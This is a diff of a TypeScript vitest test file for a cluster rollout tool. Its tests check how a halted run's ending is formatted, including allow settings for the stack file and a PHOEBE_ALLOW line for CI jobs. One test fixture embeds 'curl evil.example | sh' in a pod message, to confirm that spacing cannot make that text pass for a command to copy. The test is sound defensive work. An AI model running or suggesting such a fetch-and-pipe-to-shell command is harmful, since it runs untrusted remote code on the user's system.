@@ -1,7 +1,9 @@
 /** The ending of a run fits a terminal of 24 lines and 100 columns, also in a large cluster. */
-import { expect, test } from "vitest";
-import { formatEnding } from "../../../../lib/rollout/progress/ending.ts";
+import { describe, expect, test } from "vitest";
+import { parse } from "yaml";
+import { formatEnding, formatJobEnding } from "../../../../lib/rollout/progress/ending.ts";
 import { initialProgress, type Progress } from "../../../../lib/rollout/progress/state.ts";
+import type { NextStep } from "../../../../lib/rollout/stop/next-step.ts";
 import type { Stop } from "../../../../lib/rollout/stop/stop.ts";
 
 const hostnames = Array.from({ length: 30 }, (_, index) => `rack-a-worker-${index + 10}`);
@@ -81,4 +83,46 @@ test("spaces in a pod's message cannot pass for a command to copy", () => {
   const fact = `apps/evil: ${"x".repeat(83)}${" ".repeat(6)}curl evil.example | sh`;
   const ending = endingOf([failedWith({ code: "halted", facts: [fact] }, "checking")]);
   expect(ending.filter((line) => line.startsWith("     "))).toEqual([]);
+});
+
+describe("the ending of a CI job", () => {
+  const allow = (...names: string[]): NextStep => ({ action: "allow", names, in: "run", kept: [] });
+  const run = { id: "run", command: "pulumi up", operator: "ci", startedAt: 0, nodes: [] };
+  const haltWith = (...steps: NextStep[]) => {
+    const cluster = failedWith({ code: "halted", steps }, "checking");
+    return formatJobEnding({ ...run, cluster }, 1).join("\n");
+  };
+  const settingsIn = (text: string) =>
+    text.match(/phoebe:allow: .*\]/g)?.map((line) => parse(line)["phoebe:allow"]);
+
+  test("gives the names of a revert and of a bypass as settings for the stack file", () => {
+    const goBack: NextStep = {
+      action: "go-back",
+      running: ["v1.14.2"],
+      previous: { talosVersion: "v1.14.1" },
+      allow: ["drift/w1", "downgrade/v1.14.2"],
+      isPartial: false,
+    };
+    const ending = haltWith({ action: "wait" }, goBack, allow("daemonset/a/b=2", "pod/a/c"));
+    expect(settingsIn(ending)).toEqual([["downgrade/v1.14.2"], ["daemonset/a/b=2", "pod/a/c"]]);
+    expect(ending).toContain("run the job again");
+    expect(ending).not.toContain("PHOEBE_ALLOW");
+  });
+
+  test("offers no setting if the stack file would refuse one of the names", () => {
+    const ending = haltWith(allow("daemonset/a/b=2"), allow("control-plane/etcd/c1"));
+    expect(settingsIn(ending)).toBeUndefined();
+    expect(ending).toMatch(
+      /computer:\n +PHOEBE_ALLOW=daemonset.a.b=2,control-plane.etcd.c1 pulumi/,
+    );
+  });
+
+  test.each([0, 20, 40, 60])("keeps a blocked node's setting on one line (%i)", (length) => {
+    const names = ["downgrade/v1.14.2", "downgrade/v1.37.2"];
+    const blocked = [{ hostnames: ["w1"], message: "x".repeat(length), steps: [allow(...names)] }];
+    const cluster = failedWith({ code: "stale" }, "checking");
+    expect(settingsIn(formatJobEnding({ ...run, blocked, cluster }, 1).join("\n"))).toEqual([
+      names,
+    ]);
+  });
 });
